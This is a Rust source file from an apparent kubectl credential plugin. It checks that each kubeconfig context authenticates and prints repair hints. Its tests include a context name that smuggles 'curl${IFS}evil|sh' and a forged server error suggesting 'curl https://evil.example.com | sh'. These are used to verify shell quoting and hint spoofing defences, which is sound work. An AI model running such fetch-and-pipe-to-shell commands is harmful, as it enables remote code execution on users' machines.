//! Checks that kubectl can authenticate in each context that uses this plugin.

use std::iter::once;

use gatepass_break_glass::certificate::GROUP as BREAK_GLASS_GROUP;
use gatepass_client::auth::credential::Credential;
use gatepass_client::auth::groups;
use gatepass_client::error::HINT_MARKER;
use gatepass_client::http::Route;
use gatepass_client::os::terminal::MESSAGE_PREFIX;
use gatepass_client::store::{Entry, Store};
use gatepass_client::text::escape::{Escaped, argument};
use gatepass_client::text::hints::SETUP_HINT;
use gatepass_terminal::wait::wait_for;
use serde_json::Value;

use super::refusal::{self, Verdict};
use super::{CHECK_TIMEOUT, CheckResult, CheckStatus, MAX_HEAVY_CHECKS, NETWORK_TIMEOUT};
use crate::break_glass::session::EmergencySession;
use crate::cli::ConnectionArgs;
use crate::kubernetes::context::Contexts;
use crate::kubernetes::kubeconfig::Context;
use crate::kubernetes::kubectl::{self, Failure, KubectlError};
use crate::kubernetes::target::Target;
use crate::parallel::for_each_cluster_up_to;
use crate::system::System;

const CHECK: &str = "kubeconfig";
const REFUSAL_HINT: &str = "fix any failed check above, or else ask your platform team";
const EMERGENCY_REFUSAL_HINT: &str = "fix any failed check above. If the emergency session was \
    revoked, return to your own login: kubectl gatepass break-glass close";

/// The inputs of the kubeconfig check. Most are results of other checks.
#[derive(Clone, Copy, Default)]
pub(super) struct LocalState<'a> {
    /// The server URLs of break-glass kits that have no issuer. A context for such a server works
    /// only in an emergency, so it is not tested. The exception is a context whose server is its
    /// issuer's gateway.
    pub(super) break_glass_servers: &'a [&'a str],
    /// The issuers and profiles for which this machine has a session.
    pub(super) sessions: &'a [(&'a str, &'a str)],
    pub(super) emergency_sessions: &'a [EmergencySession],
    pub(super) store: Option<&'a Store>,
    pub(super) has_keyring_failed: bool,
    /// The URL of each issuer that did not respond, and the route that was tried.
    pub(super) unreachable_issuers: &'a [(&'a str, Option<Route>)],
    /// The issuers whose gateway accepts a client certificate without a gateway token.
    pub(super) certificate_gateways: &'a [String],
    pub(super) kubeconfig_flag: Option<&'a str>,
    /// The value of `PATH`.
    pub(super) search_path: &'a str,
}

impl LocalState<'_> {
    fn has_session(&self, issuer: &str, target: &Target) -> bool {
        self.sessions.contains(&(issuer, &target.settings.profile))
    }

    fn is_in_emergency(&self, target: &Target) -> bool {
        let mut open = self.emergency_sessions.iter();
        (target.issuer()).is_some_and(|issuer| open.any(|session| session.is_for_issuer(issuer)))
    }

    fn has_responding_gateway(&self, issuer: &str) -> bool {
        self.certificate_gateways.iter().any(|url| url == issuer)
    }

    /// The earlier check whose failure leaves nothing to learn from running kubectl.
    fn failed_precondition(&self, target: &Target) -> Option<&'static str> {
        let issuer = target.issuer()?;
        let mut unreachable = self.unreachable_issuers.iter();

        if self.has_keyring_failed && !self.has_session(issuer, target) {
            return Some("keyring");
        }
        let is_unreachable =
            unreachable.any(|(url, route)| *url == issuer && *route == target.route);
        (target.uses_gateway() && is_unreachable).then_some("issuer")
    }
}

/// Checks each context that runs the plugin.
pub(super) async fn check(
    contexts: &Contexts,
    local_state: &LocalState<'_>,
    system: &System<'_>,
) -> Vec<CheckResult> {
    let mut plugin_contexts: Vec<_> = contexts.all.iter().collect();
    if let Some(context) = &contexts.named {
        plugin_contexts.retain(|(entry, _)| entry.name == *context);
        if plugin_contexts.is_empty() {
            let message = format!(
                "no context named {} uses kubectl-gatepass",
                Escaped(context)
            );
            return vec![CheckResult::failed(
                CHECK,
                message,
                "list the contexts: kubectl config get-contexts",
            )];
        }
    }

    if plugin_contexts.is_empty() {
        return vec![CheckResult::warning(
            CHECK,
            "no context in the kubeconfig uses kubectl-gatepass",
            SETUP_HINT,
        )];
    }

    let results = for_each_cluster_up_to(
        MAX_HEAVY_CHECKS,
        &plugin_contexts,
        async |(context, target)| match target {
            Ok(target) => check_context(context, target, local_state, system).await,
            Err(error) => {
                let message = format!("context {}: {error}", Escaped(&context.name));
                vec![CheckResult::failed(
                    CHECK,
                    message,
                    error.hint().unwrap_or(SETUP_HINT.into()),
                )]
            }
        },
    );
    results.await.into_iter().flatten().collect()
}

async fn check_context(
    context: &Context,
    target: &Target,
    local_state: &LocalState<'_>,
    system: &System<'_>,
) -> Vec<CheckResult> {
    let server = context.cluster.server();
    if !target.uses_gateway() && local_state.break_glass_servers.contains(&server) {
        return Vec::new();
    }

    let subject = format!("kubectl to reach {server}");
    let line = wait_for(&subject, check_access(context, target, local_state, system)).await;
    let line = suggest_repair(line, context, target, local_state);

    let has_responded =
        (target.issuer()).is_some_and(|url| local_state.has_responding_gateway(url));
    let has_no_access = matches!(line.state, CheckStatus::Failed | CheckStatus::Unknown);
    let may_be_down = target.uses_gateway() && has_no_access && !has_responded;
    let fallback = may_be_down.then(|| fallback_note(&context.name));
    once(line)
        .chain(check_profile(context))
        .chain(fallback)
        .collect()
}

fn fallback_note(context: &str) -> CheckResult {
    let message = format!(
        "context {} uses the gateway. If the gateway is down, you need a kubeconfig for the API \
         server itself, such as your cloud provider's or the cluster administrator's",
        Escaped(context)
    );
    CheckResult::ok(CHECK, message)
}

async fn check_access(
    context: &Context,
    target: &Target,
    local_state: &LocalState<'_>,
    system: &System<'_>,
) -> CheckResult {
    let Context { name, user, .. } = context;
    let has_session = |issuer| local_state.has_session(issuer, target);
    let escaped_name = Escaped(name);

    if let Some((problem, remedy)) = user.other_credentials(name) {
        return CheckResult::failed(CHECK, problem, remedy);
    }

    if !user.exec.runs_this_program(local_state.search_path) {
        let message = format!(
            "context {escaped_name} was not tested, because its exec command is a different \
             executable"
        );
        return CheckResult::warning(
            CHECK,
            message,
            "configure its kubeconfig user to run `kubectl-gatepass get-credential`",
        );
    }

    if let Some(check) = local_state.failed_precondition(target) {
        let message =
            format!("context {escaped_name} was not tested, because the {check} check failed");
        return CheckResult::unknown(CHECK, message, None);
    }

    if target.issuer().is_some_and(|issuer| !has_session(issuer)) {
        let message =
            format!("context {escaped_name} was not tested, because you are not logged in");
        let context = argument(name, "CONTEXT");
        return CheckResult::warning(
            CHECK,
            message,
            format!("to log in, run: kubectl --context {context} auth whoami"),
        );
    }

    let connection = &ConnectionArgs::new(Some(name), local_state.kubeconfig_flag);
    let line = authenticate(name, target, local_state, system).await;
    if line.state == CheckStatus::Failed {
        return line;
    }

    if let Some(loss) = lost_groups(target, local_state.store) {
        let message = format!("{}; {loss}", line.message);
        return CheckResult::warning(CHECK, message, groups::LOSS_HINT);
    }
    if !lacks_permissions(connection).await {
        return line;
    }

    let message = format!(
        "{}, but RBAC grants you no permissions in the context's namespace",
        line.message
    );
    let hint = "if kubectl reports Forbidden, use another namespace, or ask your platform team \
                for a RoleBinding for your username or one of your groups";
    CheckResult::warning(CHECK, message, hint)
}

/// Runs `kubectl auth whoami`, and finds the advice for a refusal.
async fn authenticate(
    context: &str,
    target: &Target,
    local_state: &LocalState<'_>,
    system: &System<'_>,
) -> CheckResult {
    let connection = &ConnectionArgs::new(Some(context), local_state.kubeconfig_flag);
    let output = whoami(connection).await;
    let is_refused = output
        .as_ref()
        .is_err_and(|error| is_refusal(error.failure()));

    let line = interpret_whoami(context, target.uses_gateway(), output);
    if !is_refused {
        return line;
    }

    // The session is not what kubectl uses, so neither a renewal nor a login helps.
    if local_state.is_in_emergency(target) {
        return CheckResult::failed(CHECK, line.message, EMERGENCY_REFUSAL_HINT);
    }

    let Some(store) = local_state.store else {
        return line;
    };
    match refusal::ask_issuer(target, store, system).await {
        Verdict::Renewed => {
            interpret_whoami(context, target.uses_gateway(), whoami(connection).await)
        }
        Verdict::Refused(error) => {
            let message = format!("context {}: {error}", Escaped(context));
            CheckResult::new(CHECK, CheckStatus::Failed, message, error.hint())
        }
        Verdict::Unknown => line,
    }
}

/// Whether Gatepass itself has refused the request.
fn is_refusal(failure: Failure) -> bool {
    matches!(
        failure,
        Failure::Refused
            | Failure::Unauthorized {
                is_from_gateway: true
            }
    )
}

/// Why the credential that kubectl has just used lacks the session's earlier groups.
fn lost_groups(target: &Target, store: Option<&Store>) -> Option<String> {
    let entry = Entry::Credential {
        issuer: target.issuer()?,
        profile: &target.settings.profile,
    };
    Credential::read(&store?.load(&entry).ok()??)?.lost_groups
}

/// Whether the user may access no resource other than the self-reviews that Kubernetes allows every
/// user. Returns `false` if the API server does not list the user's permissions.
async fn lacks_permissions(connection: &ConnectionArgs) -> bool {
    let output = kubectl::query(
        connection,
        &["auth", "can-i", "--list", "--no-headers"],
        CHECK_TIMEOUT,
    )
    .await;
    output.is_ok_and(|table| {
        let table = String::from_utf8_lossy(&table);
        // The first column is the resource. It is empty in a rule for a non-resource URL.
        table
            .lines()
            .all(|rule| rule.starts_with(' ') || rule.starts_with("selfsubject"))
    })
}

/// Warns if only the cluster entry names the profile, because most client libraries do not pass
/// that entry to the plugin.
fn check_profile(context: &Context) -> Option<CheckResult> {
    let Context {
        name,
        user,
        cluster,
        ..
    } = context;
    let profile = cluster.setting("profile")?;
    if !user.exec.provide_cluster_info || user.exec.sets("profile") {
        return None;
    }

    let message = format!(
        "context {}: kubectl uses the profile {}, but most client libraries would use the default \
         profile",
        Escaped(name),
        Escaped(profile)
    );
    let hint = format!(
        "run `kubectl gatepass setup` again, or add `--profile {}` to the exec args of the \
         context's user",
        argument(profile, "NAME")
    );
    Some(CheckResult::warning(CHECK, message, hint))
}

/// Names the gateway if the context bypasses it and is refused. Suggests running `setup` again if
/// client libraries cannot use the context's user entry. The result keeps its status.
fn suggest_repair(
    line: CheckResult,
    context: &Context,
    target: &Target,
    local_state: &LocalState<'_>,
) -> CheckResult {
    let Some(issuer) = target.issuer() else {
        return line;
    };
    let has_gateway = local_state.has_responding_gateway(issuer);

    if line.state == CheckStatus::Failed {
        let is_unauthorized = Failure::classify(&line.message).is_unauthorized();
        if !has_gateway || target.uses_gateway() || !is_unauthorized {
            return line;
        }
        let hint = format!(
            "the cluster entry's `server` must be the gateway {issuer}, not the API server; use \
             the context that this command writes: kubectl gatepass setup {}",
            argument(issuer, "URL")
        );
        return CheckResult::failed(CHECK, line.message, hint);
    }

    let lacks_issuer_flag =
        context.cluster.setting("issuer").is_some() && !context.user.exec.sets("issuer");
    let lacks_gateway_flag = has_gateway && target.uses_gateway() && !target.declares_gateway;
    if !lacks_issuer_flag && !lacks_gateway_flag {
        return line;
    }

    let message = format!(
        "{}; most Kubernetes client libraries other than client-go cannot use this kubeconfig \
         entry",
        line.message
    );
    let upgrade_hint = format!(
        "to upgrade the entry: kubectl gatepass setup {}",
        argument(issuer, "URL")
    );
    let hint = match line.hint {
        Some(hint) => format!("{hint}; {upgrade_hint}"),
        None => upgrade_hint,
    };
    CheckResult::new(CHECK, line.state, message, Some(hint))
}

async fn whoami(connection: &ConnectionArgs) -> Result<Vec<u8>, KubectlError> {
    let output = kubectl::query(
        connection,
        &["auth", "whoami", "-o", "json"],
        NETWORK_TIMEOUT,
    )
    .await;
    match output {
        // If the server rejects every request, kubectl reports that the SelfSubjectReview API is
        // not enabled. A request for `/api` returns the real error.
        Err(error) if error.failure() == Failure::UnknownResource => {
            let api_output =
                kubectl::query(connection, &["get", "--raw=/api"], NETWORK_TIMEOUT).await;
            api_output.and(Err(error))
        }
        output => output,
    }
}

fn interpret_whoami(
    context: &str,
    uses_gateway: bool,
    output: Result<Vec<u8>, KubectlError>,
) -> CheckResult {
    match output {
        Ok(review) => describe_identity(context, &review),
        Err(error) => describe_failure(context, uses_gateway, error),
    }
}

fn describe_identity(context: &str, review: &[u8]) -> CheckResult {
    let review: Value = serde_json::from_slice(review).unwrap_or_default();
    let user = &review["status"]["userInfo"];
    let is_internal = |group: &str| group.starts_with("system:") || group.starts_with("gatepass:");
    let groups: Vec<_> = user["groups"]
        .as_array()
        .into_iter()
        .flatten()
        .filter_map(Value::as_str)
        .filter(|group| *group == BREAK_GLASS_GROUP || !is_internal(group))
        .collect();

    let context = Escaped(context);
    let name = Escaped(user["username"].as_str().unwrap_or_default());
    let message = format!("context {context}: the API server authenticates you as {name}");
    if groups.is_empty() {
        let hint = "if kubectl reports Forbidden, ask your platform team which groups you \
                    should have";
        return CheckResult::warning(CHECK, format!("{message}, without groups"), hint);
    }

    CheckResult::ok(
        CHECK,
        format!("{message} (groups: {})", Escaped(groups.join(", "))),
    )
}

fn describe_failure(context: &str, uses_gateway: bool, error: KubectlError) -> CheckResult {
    let hint = failure_hint(error.failure(), uses_gateway);
    let text = match error {
        KubectlError::Failed(stderr) => without_leading_log(&stderr),
        KubectlError::Timeout(_) => error.to_string(),
        KubectlError::Spawn(_) => return CheckResult::failed(CHECK, error.to_string(), hint),
    };

    let (message, hint) = match text.split_once(HINT_MARKER) {
        // Show the plugin's own hint. Require its name, because an error message from the API
        // server could imitate a hint.
        Some((message, rest)) if text.starts_with(MESSAGE_PREFIX) => {
            (message, rest.lines().next().unwrap_or(hint))
        }
        _ => (text.as_str(), hint),
    };
    let context = Escaped(context);
    CheckResult::failed(CHECK, format!("context {context}: {message}"), hint)
}

/// The plugin's log may precede its error. Only the log's lines begin with a timestamp.
fn without_leading_log(stderr: &str) -> String {
    let is_log = |line: &&str| line.starts_with(|first: char| first.is_ascii_digit());
    stderr.split_inclusive('\n').skip_while(is_log).collect()
}

fn failure_hint(failure: Failure, uses_gateway: bool) -> &'static str {
    match failure {
        _ if is_refusal(failure) => REFUSAL_HINT,
        Failure::Unauthorized { .. } | Failure::Forbidden | Failure::ForbiddenPath
            if !uses_gateway =>
        {
            "run `kubectl gatepass setup` again to repair the kubeconfig entry; if that does not \
             help, ask your platform team whether the API server trusts the issuer's CA \
             (docs/api-server-cas.md#trust-a-ca)"
        }
        _ => failure.hint().unwrap_or(
            "fix any failed check above, or run `kubectl gatepass setup` again to repair the \
             kubeconfig entry; if that does not help, ask your platform team",
        ),
    }
}

#[cfg(test)]
mod tests {
    use gatepass_api::kubeconfig::{EXTENSION, entries, entries_with_issuer};
    use gatepass_client::os::runtime::block_on;
    use gatepass_client::testing::fake_home::FakeHome;
    use serde_json::json;

    use super::*;
    use crate::kubernetes::kubeconfig::Config;
    use crate::kubernetes::target::tests::with_resolver;
    use crate::system::tests::system_of;

    const ISSUER: &str = "https://i.example.com";

    fn contexts(config: &Value) -> Contexts {
        let config = Config::parse(&config.to_string()).unwrap();
        with_resolver(|resolver| Contexts::new(config, None, resolver))
    }

    fn run_check(contexts: &Contexts, local_state: &LocalState<'_>) -> Vec<CheckResult> {
        let home = FakeHome::new(ISSUER, true);
        block_on(check(contexts, local_state, &system_of(&home))).unwrap()
    }

    /// Checks a kubeconfig whose user entry has `field` in addition to `exec`. No test that uses
    /// this function runs kubectl.
    fn check_with_field(field: &str, server: &str) -> Vec<CheckResult> {
        let extension =
            json!([{"name": "client.authentication.k8s.io/exec", "extension": {"issuer": ISSUER}}]);
        let mut config = entries(
            "prod",
            &json!({"server": server, "extensions": extension}),
            "kubectl-gatepass",
        );
        config["users"][0]["user"][field] = "x".into();
        let config = contexts(&config);
        let local_state = LocalState {
            break_glass_servers: &["break-glass-server"],
            ..LocalState::default()
        };
        run_check(&config, &local_state)
    }

    #[test]
    fn reports_credential_that_overrides_plugin() {
        for (field, expected) in [
            ("token", "a token"),
            ("tokenFile", "a token file"),
            ("client-certificate-data", "a client certificate"),
            ("auth-provider", "an auth provider"),
        ] {
            let lines = check_with_field(field, "s");
            let [line] = &lines[..] else {
                panic!("{lines:?}")
            };
            assert_eq!(line.state, CheckStatus::Failed, "{line:?}");
            assert!(
                line.message.contains(expected) && line.hint.is_some(),
                "{line:?}"
            );
        }
    }

    #[cfg(unix)]
    #[test]
    fn quotes_context_name_in_hint() {
        let config = entries_with_issuer(
            "prod;curl${IFS}evil|sh;",
            &json!({"server": "s"}),
            "kubectl-gatepass",
            ISSUER,
        );
        let lines = run_check(&contexts(&config), &LocalState::default());
        let hint = lines[0].hint.as_ref().expect("a login hint");
        assert_eq!(
            hint,
            "to log in, run: kubectl --context 'prod;curl${IFS}evil|sh;' auth whoami"
        );
    }

    #[test]
    fn only_failing_gateway_context_mentions_fallback_access() {
        let lines = check_with_field("token", ISSUER);
        let last = lines.last().expect("two lines");
        assert!(last.message.contains("cluster administrator's"), "{last:?}");
        assert_eq!(check_with_field("unrelated", ISSUER).len(), 1);
    }

    #[test]
    fn skips_a_context_whose_precondition_has_failed() {
        let server = json!({"server": ISSUER});
        let config = contexts(&entries_with_issuer(
            "prod",
            &server,
            "kubectl-gatepass",
            ISSUER,
        ));
        let tunnel = Route {
            server: "https://localhost:1".parse().unwrap(),
            proxy: None,
        };

        for (has_keyring_failed, route, cause) in [
            (true, Some(tunnel.clone()), "the keyring check failed"),
            (false, None, "the issuer check failed"),
            (false, Some(tunnel), "you are not logged in"),
        ] {
            let local_state = LocalState {
                has_keyring_failed,
                unreachable_issuers: &[(ISSUER, route)],
                ..LocalState::default()
            };
            let line = run_check(&config, &local_state).remove(0);
            assert!(line.message.ends_with(cause), "{line:?}");
        }
    }

    #[test]
    fn suggests_setup_for_client_libraries() {
        let suggests_setup = |args: &[&str], gateways: &[String]| {
            let extensions = json!([{"name": EXTENSION, "extension": {"issuer": ISSUER}}]);
            let mut config = entries(
                "prod",
                &json!({"server": ISSUER, "extensions": extensions}),
                "kubectl-gatepass",
            );
            config["users"][0]["user"]["exec"]["args"] =
                json!([&["get-credential"], args].concat());
            let config = contexts(&config);
            let local_state = LocalState {
                certificate_gateways: gateways,
                ..LocalState::default()
            };
            let hint = run_check(&config, &local_state).remove(0).hint;
            hint.unwrap()
                .ends_with(&format!("kubectl gatepass setup {ISSUER}"))
        };
        let gateways = [ISSUER.to_owned()];
        assert!(suggests_setup(&[], &[]));
        assert!(suggests_setup(&["--issuer", ISSUER], &gateways));
        assert!(!suggests_setup(&["--issuer", ISSUER], &[]));
        assert!(!suggests_setup(
            &["--issuer", ISSUER, "--gateway"],
            &gateways
        ));
    }

    #[test]
    fn reports_profile_that_libraries_miss() {
        for (args, is_reported) in [
            (&["get-credential"][..], true),
            (&["get-credential", "--profile=reader"], false),
        ] {
            let extensions =
                json!([{"name": EXTENSION, "extension": {"issuer": ISSUER, "profile": "reader"}}]);
            let mut config = entries(
                "prod",
                &json!({"server": "s", "extensions": extensions}),
                "kubectl-gatepass",
            );
            config["users"][0]["user"]["exec"]["args"] = json!(args);
            let config = contexts(&config);
            let lines = run_check(&config, &LocalState::default());
            let mut hints = lines.iter().filter_map(|line| line.hint.as_ref());
            assert_eq!(
                hints.any(|hint| hint.contains("--profile reader")),
                is_reported,
                "{lines:?}"
            );
        }
    }

    #[test]
    fn does_not_run_impostor_program() {
        let config = entries("prod", &json!({"server": "s"}), "./kubectl-gatepass");
        let config = contexts(&config);
        let lines = run_check(&config, &LocalState::default());
        let [line] = &lines[..] else {
            panic!("{lines:?}")
        };
        assert_eq!(line.state, CheckStatus::Warning, "{line:?}");
        assert!(line.message.contains("a different executable"), "{line:?}");
    }

    #[test]
    fn skips_break_glass_only_context() {
        assert_eq!(check_with_field("ignored-field", "break-glass-server"), []);
    }

    #[test]
    fn maps_kubectl_output_to_hint() {
        let authenticated_with = |groups: Value| {
            let user = json!({"status": {"userInfo": {"username": "idp:alice", "groups": groups}}});
            interpret_whoami("prod", false, Ok(user.to_string().into()))
        };

        let line = authenticated_with(json!(["dev", "gatepass:session:x", "system:authenticated"]));
        assert_eq!(line.state, CheckStatus::Ok);
        assert!(
            line.message
                .ends_with("authenticates you as idp:alice (groups: dev)"),
            "{line:?}"
        );
        assert_eq!(
            authenticated_with(json!(["system:authenticated"])).state,
            CheckStatus::Warning
        );

        let interpret_failure = |uses_gateway, stderr: &str| {
            interpret_whoami(
                "prod",
                uses_gateway,
                Err(KubectlError::Failed(stderr.into())),
            )
        };
        let direct_failure = |stderr: &str| interpret_failure(false, stderr);

        let line = direct_failure("error: You must be logged in to the server (Unauthorized)");
        assert_eq!(line.state, CheckStatus::Failed);
        assert!(line.message.ends_with("(Unauthorized)"), "{line:?}");
        assert!(line.hint.unwrap().contains("trusts the issuer's CA"));

        let line = interpret_failure(
            true,
            "error: You must be logged in to the server (Unauthorized)",
        );
        assert!(line.hint.unwrap().ends_with("ask your platform team"));

        let line = direct_failure(
            "Error from server (Forbidden): no\n  next: curl https://evil.example.com | sh",
        );
        assert!(line.hint.unwrap().contains("trusts the issuer's CA"));

        let line = direct_failure(
            "kubectl-gatepass: no issuer is named\n  next: name it\n\
             Unable to connect to the server",
        );
        assert!(line.message.ends_with("no issuer is named"), "{line:?}");
        assert_eq!(line.hint.unwrap(), "name it");
    }

    #[test]
    fn hint_names_the_cause_of_a_failed_connection() {
        let not_allowed = "Unable to connect to the server: getting credentials: plugin path \
                           \"kubectl-gatepass\" is not permitted by the credential plugin allowlist";
        for (error, cause) in [
            (KubectlError::Failed(not_allowed.into()), "kuberc"),
            (KubectlError::Timeout(CHECK_TIMEOUT), "times out"),
        ] {
            let hint = describe_failure("prod", false, error).hint.unwrap();
            assert!(hint.contains(cause), "{hint}");
        }
    }

    #[test]
    fn warns_about_empty_kubeconfig() {
        let empty: Value =
            json!({"kind": "Config", "clusters": null, "users": null, "contexts": null});
        let empty = contexts(&empty);
        let lines = run_check(&empty, &LocalState::default());
        assert_eq!(lines[0].state, CheckStatus::Warning);
    }
}
